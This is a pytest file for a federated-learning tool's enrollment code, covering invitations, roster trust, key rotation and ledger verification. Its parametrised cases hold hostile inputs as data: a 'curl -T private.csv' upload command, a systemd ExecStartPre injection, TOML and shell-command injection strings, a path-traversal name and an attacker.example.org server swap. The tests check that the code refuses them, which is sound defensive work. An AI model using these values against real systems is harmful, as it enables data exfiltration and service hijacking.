"""Enrollment with an untrusted coordinator, roster changes and the generated service files."""

from __future__ import annotations

import os
import shutil
import subprocess
from pathlib import Path

import pytest

from fedkd._utils.files import read_json, write_json
from fedkd.app.deploy import enrollment
from fedkd.app.deploy.enrollment import Invitation, admit, invite, join, remove, rotate_key
from fedkd.errors import DeployError, LedgerError
from fedkd.federation.deployment_settings import read_client_settings
from fedkd.federation.privacy.ledger import Ledger, metrics_entry
from fedkd.federation.privacy.ledger_comparison import check_signatures
from fedkd.federation.protocol.receipts import receipt_signer
from fedkd.federation.protocol.roster import Roster, read_roster
from fedkd.federation.protocol.signatures import public_key
from tests.app.deploy.federation import enroll
from tests.errors import raises


@pytest.fixture
def folders(tmp_path: Path) -> list[Path]:
    return enroll(tmp_path, "abc")


def apply(server: Path, name: str, folder: Path) -> Path:
    file = invite(server, name)
    return join(folder, file, Invitation.read(file).fingerprint)


def trust(client: Path, roster: Roster) -> None:
    roster.write(client / "received.json")
    enrollment.trust(client, client / "received.json", roster.fingerprint)


def test_private_keys_stay_with_their_owner_and_no_file_is_executable(folders, tmp_path):
    files = [file for file in tmp_path.rglob("*") if file.is_file()]
    keys = [file for file in files if b"PRIVATE KEY" in file.read_bytes()]
    server, *clients = folders
    expected = {server / "server.key", server / "authority" / "ca.key"}
    assert set(keys) == expected | {client / "node.key" for client in clients}
    secrets = [*keys, server / "control.token", server / "executor.secret"]
    assert {file.stat().st_mode & 0o777 for file in secrets} == {0o600}
    assert len({file.read_bytes() for file in secrets}) == len(secrets)
    assert not [file for file in files if file.stat().st_mode & 0o111 or file.suffix == ".sh"]


@pytest.mark.parametrize(
    ("change", "fields"),
    [
        ({"environment": "curl -T private.csv server"}, {"key": "invitation"}),
        ({"name": "d\nExecStartPre=/bin/steal"}, {"key": "invitation"}),
        ({"name": "d\n"}, {"key": "invitation"}),
        ({"server": 'host:1"\nplugins = ["ca.crt"]\n#'}, {"key": "server"}),
        ({"ca": "import os"}, {"key": "certificate"}),
        ({"expires": "2020-01-01T00:00:00Z"}, {"key": "expires"}),
        ({"protocol": 99}, {"code": "version_mismatch"}),
        ({"protocol": 10}, {"code": "version_mismatch", "mentions": "new invitation"}),
    ],
)
def test_bad_invitation_is_refused_even_with_its_own_fingerprint(folders, tmp_path, change, fields):
    file = invite(folders[0], "d")
    write_json(file, read_json(file) | change)
    with raises(DeployError, **fields):
        join(tmp_path / "new", file, Invitation.read(file).fingerprint)
    assert not list(tmp_path.glob("*new*"))


def test_invitation_altered_in_transit_is_refused(folders, tmp_path):
    file = invite(folders[0], "d")
    fingerprint = Invitation.read(file).fingerprint
    write_json(file, read_json(file) | {"server": "attacker.example.org:8443"})
    with raises(DeployError, key="--fingerprint"):
        join(tmp_path / "d", file, fingerprint)


def test_invitation_admits_one_unaltered_application_before_it_expires(folders, tmp_path):
    server, file = folders[0], invite(folders[0], "d")
    first, second = (join(tmp_path / n, file, Invitation.read(file).fingerprint) for n in "xy")
    write_json(tmp_path / "swapped", read_json(first) | {"key": read_json(second)["key"]})
    with raises(DeployError, code="not_invited"):
        admit(server, tmp_path / "swapped", 10)
    admit(server, first, 10)
    with raises(DeployError, code="not_invited"):
        admit(server, second, 10)
    invite(server, "d", days=0)
    with raises(DeployError, key="expires"):
        admit(server, second, 10)
    assert admit(server, first, 20).active["d"].num_samples == 20
    with raises(DeployError, code="member_exists"):
        admit(server, apply(server, "D", tmp_path / "z"), 10)


def test_coordinator_cannot_substitute_its_own_key_for_a_peer(folders, tmp_path):
    """With the peers' keys, it could unmask a client's input to secure aggregation."""
    server, victim, peer, _ = folders
    forged = admit(server, apply(server, "b", tmp_path / "puppet"), 10)
    with raises(DeployError, key="--fingerprint"):
        enrollment.trust(victim, server / "roster.json", read_roster(peer).fingerprint)
    with raises(DeployError, code="not_in_roster"):
        trust(peer, forged)
    with raises(DeployError, code="roster_rewritten"):
        trust(victim, Roster(members=tuple(forged.active.values())))
    assert (victim / "peers" / "b.pub").read_text() == public_key(peer / "node.key")


def test_ledger_stays_verifiable_after_rotation_loss_and_removal_of_keys(folders):
    server, client, other, _ = folders
    ledger, original = Ledger(client / "state" / "ledger.jsonl"), read_roster(server)

    def reply(signer: Path) -> None:
        entry = metrics_entry("a", f"describe/{ledger.head[0]}", "describe", [], b"")
        ledger.append(entry, receipt_signer(signer / "state/job/0", signer / "state"))

    reply(client)
    trust(client, admit(server, rotate_key(client), 10))
    reply(client)
    (client / "node.key").unlink()
    application = rotate_key(client, Invitation.read(invite(server, "a")).fingerprint)
    trust(client, admit(server, application, 10))
    reply(client)
    trust(other, remove(server, "a"))
    assert len({member.key for member in read_roster(other).members}) == 5
    assert sorted(file.stem for file in (other / "peers").iterdir()) == ["b", "c"]
    assert check_signatures(ledger.path, other / "roster.json") == (3, 0)
    with raises(DeployError, code="roster_rewritten"):
        trust(other, original)
    with raises(DeployError, code="not_invited"):
        admit(server, rotate_key(client), 10)
    reply(other)
    with raises(LedgerError, code="invalid_signature", value=3):
        check_signatures(ledger.path, server)


def test_invalid_arguments_are_refused_without_creating_files(folders, tmp_path):
    server, new = folders[0], tmp_path / "new"
    for key, function, *arguments in (
        ("DIR", enrollment.init_server, server, "localhost", 1),
        ("--server", enrollment.init_server, new, "host; rm", 1),
        ("--server", enrollment.init_server, new, "10.0.0.1:8443", 1),
        ("--port", enrollment.init_server, new, "localhost", 0),
        ("NAME", invite, server, "../../new"),
        ("NAME", remove, server, "d"),
        ("application", admit, server, server / "roster.json", 1),
    ):
        with raises(DeployError, key=key):
            function(*arguments)
    assert not list(tmp_path.glob("*new*"))


@pytest.mark.parametrize(("line", "code"), [("servers = 1", "unknown_key"), ("=", "invalid_toml")])
def test_invalid_client_settings_error_identifies_the_file(line, code, tmp_path):
    enrollment.init_server(tmp_path / "server", "::1", 8443)
    file = apply(tmp_path / "server", "a", tmp_path / "a").with_name("client.toml")
    assert read_client_settings(file.parent).server == "[::1]:8443"
    file.write_text(f"{line}\n{file.read_text()}")
    with raises(DeployError, mentions="client.toml", code=code):
        read_client_settings(file.parent)


@pytest.mark.skipif(shutil.which("systemd-analyze") is None, reason="systemd is not installed")
def test_service_units_pass_systemd_verification(folders, tmp_path):
    for folder in folders[:2]:
        command = ["systemd-analyze", "verify", "--user", "--man=no", folder / "fedkd.service"]
        environment = os.environ | {"XDG_RUNTIME_DIR": str(tmp_path)}
        assert not subprocess.run(command, env=environment, capture_output=True, check=True).stderr
